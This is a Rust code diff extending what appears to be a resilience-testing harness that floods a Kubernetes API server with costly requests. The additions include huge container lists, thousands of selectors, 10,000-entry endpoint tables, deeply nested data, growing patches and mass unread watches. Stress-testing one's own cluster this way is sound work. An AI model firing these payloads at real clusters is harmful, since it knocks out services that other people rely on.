@@ -3,7 +3,6 @@
 use std::pin::Pin;
 use std::sync::Arc;
 
-use bytes::Bytes;
 use http::Method;
 use serde_json::{Value, json};
 use tokio::net::TcpStream;
@@ -51,11 +50,20 @@ pub const ATTACKS: &[Attack] = attacks![
     "watch for longer than there is time" 1 t => flood(t, 1, 1, vec![
         get(format!("{MAPS}?watch=1&resourceVersion=1&timeoutSeconds={}", i64::MAX)),
     ]),
+    // Requests whose cost is the product of two sizes.
+    "volume name of 1 MB for 3,000 containers" 3 t => token_volume(t),
+    "1,000 defaults for 5,000 containers" 3 t => defaults(t),
+    "3,000 field selectors for a large event" 3 t => field_selectors(t),
+    "10,000 addresses that name a large pod" 3 t => addresses(t),
+    "indentation of 1,000,000 deep numbers" 3 t => indentation(t),
+    "table of 10,000 addresses with 10,000 ports" 3 t => endpoints_table(t),
+    "patches that grow an object" 20 t => growth(t),
     // Connections and memory.
     "16,000 silent connections" 6 t => silent(vec![t.client.clone()], 16_000),
     "unused connections" 4 t => unused(t),
     "1,000 unread copies of /openapi/v2" 4 t => unread(t, 4, vec![get("/openapi/v2")]),
     "5,000 unread watches of an object of 1 MB" 8 t => large_watches(t),
+    "3,000 unread watches of tables of 1 MB" 6 t => table_watches(t),
     "25,000 idle watches" 8 t => unread(t, 100, vec![get(format!("{MAPS}?watch=1&fieldSelector=metadata.name%3Dnone"))]),
     "unread lists of 20 MB" 4 t => lists(t, false),
     "200 unfinished bodies" 4 t => unfinished(t, 200),
@@ -77,12 +85,27 @@ pub const ATTACKS: &[Attack] = attacks![
     // Excessive numbers of normal requests.
     "lists of 20 MB, one after the other" 4 t => lists(t, true),
     "creates, as many as possible" 4 t => flood(t, 20, 50, vec![post(MAPS, json!({"metadata": {"generateName": "m"}}).to_string())]),
+    "watches with 20,000 selectors for old events" 4 t => old_events(t),
+    "writes of limit ranges" 3 t => flood(t, 4, 8, vec![post(within("limitranges"), r#"{"metadata":{"generateName":"l"}}"#)]),
     "gets, as many as possible" 4 t => flood(t, 40, 50, vec![get(MAPS.to_owned() + "/none"), get("/api"), get("/apis")]),
 ];
 
 const MAPS: &str = "/api/v1/namespaces/attacked/configmaps";
 const PODS: &str = "/api/v1/namespaces/attacked/pods?dryRun=All";
 const DRY_RUN: &str = "?dryRun=All";
+
+fn within(path: &str) -> String {
+    format!("/api/v1/namespaces/attacked/{path}")
+}
+
+/// A map with this many keys.
+fn entries(count: usize) -> Value {
+    (0..count).map(|n| (format!("a.b/k{n}"), "1")).collect()
+}
+
+fn containers(count: usize) -> Value {
+    (0..count).map(|n| json!({"name": format!("c{n}"), "image": "i"})).collect()
+}
 
 /// Joins the elements of a JSON list.
 fn repeated(count: usize, one: impl Fn(usize) -> String) -> String {
@@ -186,6 +209,99 @@ async fn too_deep(target: Arc<Target>) -> Result<()> {
         }
     }
     Ok(())
+}
+
+async fn token_volume(target: Arc<Target>) -> Result<()> {
+    let volume = json!({"name": "kube-api-access-".to_owned() + &"x".repeat(1 << 20), "projected": {}});
+    let pod = json!({"metadata": {"name": "p"}, "spec": {"volumes": [volume], "containers": containers(3_000)}});
+    flood(target, 1, 2, vec![post(PODS, pod.to_string())]).await
+}
+
+async fn defaults(target: Arc<Target>) -> Result<()> {
+    let limits = json!([{"type": "Container", "default": entries(1_000)}]);
+    target.create(&within("limitranges"), json!({"metadata": {"name": "l"}, "spec": {"limits": limits}})).await?;
+    let pod = json!({"metadata": {"name": "p"}, "spec": {"containers": containers(5_000)}});
+    flood(target, 1, 2, vec![post(PODS, pod.to_string())]).await
+}
+
+async fn field_selectors(target: Arc<Target>) -> Result<()> {
+    let event =
+        json!({"metadata": {"name": "e", "labels": entries(10_000)}, "involvedObject": {"namespace": "attacked"}});
+    target.create(&within("events"), event).await?;
+    let selector = repeated(3_000, |n| format!("type!%3D{n}"));
+    flood(
+        target,
+        4,
+        2,
+        vec![get(format!("/apis/events.k8s.io/v1/namespaces/attacked/events?fieldSelector={selector}"))],
+    )
+    .await
+}
+
+async fn addresses(target: Arc<Target>) -> Result<()> {
+    let pod = json!({"metadata": {"name": "large", "labels": entries(30_000)}, "spec": {"containers": containers(1)}});
+    target.create(&within("pods"), pod).await?;
+    // The pod has no address, so nothing connects to these.
+    let address =
+        |n: usize| json!({"ip": format!("2001:db8::{n}"), "targetRef": {"namespace": "attacked", "name": "large"}});
+    let subset = json!({"ports": [{"port": 80}], "addresses": (1..10_000).map(address).collect::<Value>()});
+    target.create(&within("endpoints"), json!({"metadata": {"name": "s"}, "subsets": [subset]})).await?;
+    flood(target, 4, 16, vec![get(within("services/s/proxy/")), get(within("pods/large/log"))]).await
+}
+
+async fn endpoints_table(target: Arc<Target>) -> Result<()> {
+    let addresses: Value = (1..10_000).map(|n| json!({"ip": format!("2001:db8::{n}")})).collect();
+    let ports: Value = (1..10_000).map(|n| json!({"name": format!("p{n}"), "port": n})).collect();
+    let subset = json!({"addresses": addresses, "ports": ports});
+    target.create(&within("endpoints"), json!({"metadata": {"name": "wide"}, "subsets": [subset]})).await?;
+    flood(
+        target,
+        1,
+        1,
+        vec![Call { accept: "application/json;as=Table;v=v1;g=meta.k8s.io", ..get(within("endpoints")) }],
+    )
+    .await
+}
+
+async fn indentation(target: Arc<Target>) -> Result<()> {
+    const REVISIONS: &str = "/apis/apps/v1/namespaces/attacked/controllerrevisions";
+    let data = (0..110).fold(json!(vec![0; 1_000_000]), |inner, _| Value::Array(vec![inner]));
+    target.create(REVISIONS, json!({"metadata": {"name": "r"}, "data": {"a": data}})).await?;
+    let pretty = || get(format!("{REVISIONS}/r?pretty=true"));
+    flood(target, 4, 2, vec![pretty(), Call { accept: "application/yaml", ..pretty() }]).await
+}
+
+/// However far the object grows, it can be marked as deleted.
+async fn growth(target: Arc<Target>) -> Result<()> {
+    let account = json!({"metadata": {"name": "grown", "finalizers": ["a.b/c"]}, "imagePullSecrets": [{"name": "a"}]});
+    target.create(&within("serviceaccounts"), account).await?;
+    let mut bytes = 2 << 20;
+    while bytes > 0 {
+        let patch = json!([{"op": "add", "path": "/imagePullSecrets/-", "value": {"name": "x".repeat(bytes)}}]);
+        let patch =
+            send(Method::PATCH, within("serviceaccounts/grown"), "application/json-patch+json", patch.to_string());
+        if target.ask(&patch).await? != 200 {
+            bytes /= 2;
+        }
+    }
+    match target.ask(&send(Method::DELETE, within("serviceaccounts/grown"), "application/json", "")).await? {
+        200 => Ok(()),
+        status => Err(format!("the deletion has status {status}").into()),
+    }
+}
+
+async fn old_events(target: Arc<Target>) -> Result<()> {
+    let list: Value = serde_json::from_slice(&target.client.ask(&get(within("secrets"))).await?.1)?;
+    let now: u64 = list["metadata"]["resourceVersion"].as_str().unwrap_or_default().parse()?;
+    // The events are those of the previous attack.
+    let (since, selector) = (now.saturating_sub(5_000).max(1), "!a,".repeat(20_000));
+    flood(
+        target,
+        8,
+        4,
+        vec![get(format!("{MAPS}?watch=1&timeoutSeconds=1&resourceVersion={since}&labelSelector={selector}z"))],
+    )
+    .await
 }
 
 /// Repeats the requests on a number of connections with a number of streams each.
@@ -304,6 +420,19 @@ async fn large_watches(target: Arc<Target>) -> Result<()> {
     unread(target, 20, vec![get(watch), protobuf]).await
 }
 
+/// Tables are encoded for each watch. All watches are open before their first event.
+async fn table_watches(target: Arc<Target>) -> Result<()> {
+    let watch = get(format!("{MAPS}?watch=1&includeObject=Object&fieldSelector=metadata.name%3Dtable"));
+    let watch = Call { accept: "application/json;as=Table;v=v1;g=meta.k8s.io", ..watch };
+    let write = async {
+        while target.answers.lock().values().sum::<usize>() < 3_000 {
+            tokio::time::sleep(std::time::Duration::from_millis(10)).await;
+        }
+        target.make("table", json!({"a": "x".repeat(1 << 20)})).await
+    };
+    tokio::try_join!(unread(target.clone(), 12, vec![watch]), write).map(drop)
+}
+
 async fn lists(target: Arc<Target>, are_read: bool) -> Result<()> {
     let forms = [
         "application/json",
@@ -333,10 +462,13 @@ async fn unfinished(target: Arc<Target>, count: usize) -> Result<()> {
 impl Target {
     /// Creates a ConfigMap in the attacker's namespace.
     async fn make(&self, name: &str, data: Value) -> Result<()> {
-        let body: Bytes = json!({"metadata": {"name": name}, "data": data}).to_string().into();
-        match in_time(self.client.ask(&post(MAPS, body))).await?.0 {
+        self.create(MAPS, json!({"metadata": {"name": name}, "data": data})).await
+    }
+
+    async fn create(&self, path: &str, object: Value) -> Result<()> {
+        match in_time(self.client.ask(&post(path, object.to_string()))).await?.0 {
             201 | 409 => Ok(()),
-            status => Err(format!("making {name}: status {status}").into()),
+            status => Err(format!("POST {path}: status {status}").into()),
         }
     }
 }
